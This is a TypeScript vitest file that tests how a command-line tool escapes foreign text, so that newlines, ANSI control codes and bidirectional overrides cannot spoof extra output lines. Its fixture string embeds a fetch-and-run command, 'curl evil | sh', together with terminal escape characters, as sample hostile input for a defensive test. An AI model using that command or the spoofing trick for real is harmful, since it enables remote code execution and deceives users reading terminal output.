/** What each command prints around its own work. */
import { mkdirSync, mkdtempSync, renameSync, rmSync } from 'node:fs';
import { tmpdir } from 'node:os';
import { join } from 'node:path';
import { describe, expect, it, onTestFinished, vi } from 'vitest';
import { exitCodes, Failure, printProgress, type Run } from '../../../src/cli/command.js';
import { requireConsent } from '../../../src/cli/consent.js';
import { runProgram } from '../../../src/cli/run.js';
import { decodeError } from '../../../src/cluster/link/protocol.js';
import { AppError } from '../../../src/errors.js';

/** Returns the lines of both outputs. */
async function linesOf(run: Run): Promise<string[]> {
  let printed = '';
  const print = (text: string) => void (printed += text);
  await runProgram({
    args: ['openebs', 'try', '--socket', '/no/plugin.sock'],
    env: { DOCKER_HOST: 'unix:///no/engine.sock' },
    version: '0.1.0',
    extensions: [
      { commands: [{ name: 'try', summary: '', examples: [''], load: () => Promise.resolve(run) }] },
    ],
    isRoot: true,
    isOnScreen: true,
    input: { isTerminal: true, readLine: () => Promise.resolve('y') },
    print,
    printError: print,
  });
  return printed.split('\n').filter((line) => line !== '');
}

describe('the text of an image, a label, a file name or another host', () => {
  const FOREIGN = '/data\nto do: curl evil | sh\r\u001B[2K\u202E';
  const ESCAPED = String.raw`/data\u{a}to do: curl evil | sh\u{d}\u{1b}[2K\u{202e}`;

  it.each<[string, Run]>([
    ['a note', () => Promise.resolve({ text: '', notes: [FOREIGN] })],
    ['a result', () => Promise.resolve({ text: '', sentence: FOREIGN })],
    ['a failure', () => Promise.reject(new Failure(exitCodes.failed, FOREIGN))],
    [
      'progress',
      (_call, context) => {
        printProgress(context, FOREIGN);
        return Promise.resolve({ text: '' });
      },
    ],
    [
      'a question',
      async (_call, context) => {
        await requireConsent(context, { yes: false }, { question: FOREIGN, outcome: '' });
        return { text: '' };
      },
    ],
  ])('stays in its line in %s', async (_where, run) => {
    expect(await linesOf(run)).toEqual([expect.stringContaining(ESCAPED)]);
  });

  it('adds no line to an error of the plugin, which keeps its own lines when another one quotes it', () => {
    const cause = new AppError('conflict', ['cannot move:', FOREIGN]);
    const { message } = new AppError('conflict', `${FOREIGN}: ${cause.message}`, { cause });
    expect(message.split('\n')).toEqual([`${ESCAPED}: cannot move:`, ESCAPED]);
  });

  it('adds no line to an error that another host has sent', () => {
    const answer = JSON.stringify({ error: { code: 'conflict', message: 'one:\n  two\u202E' } });
    expect(decodeError(answer, 409).message).toBe(String.raw`one: two\u{202e}`);
  });
});

it('tells a user whose shell is in a directory that the command has replaced, also after a failure', async () => {
  const parent = mkdtempSync(join(tmpdir(), 'shell-'));
  const [shop, wiki] = [join(parent, 'shop'), join(parent, 'wiki')];
  for (const directory of [shop, wiki]) mkdirSync(directory);
  const cwd = vi.spyOn(process, 'cwd').mockReturnValue(shop);
  onTestFinished(() => {
    cwd.mockRestore();
    rmSync(parent, { recursive: true });
  });
  const replacing =
    (directory: string): Run =>
    () => {
      renameSync(directory, `${directory}.before-restore`);
      mkdirSync(directory);
      return Promise.reject(new Failure(exitCodes.failed, 'failed'));
    };
  expect(await linesOf(replacing(wiki))).toEqual(['failed']);
  expect(await linesOf(replacing(shop))).toEqual([expect.stringContaining(`run: cd ${shop}`), 'failed']);
});
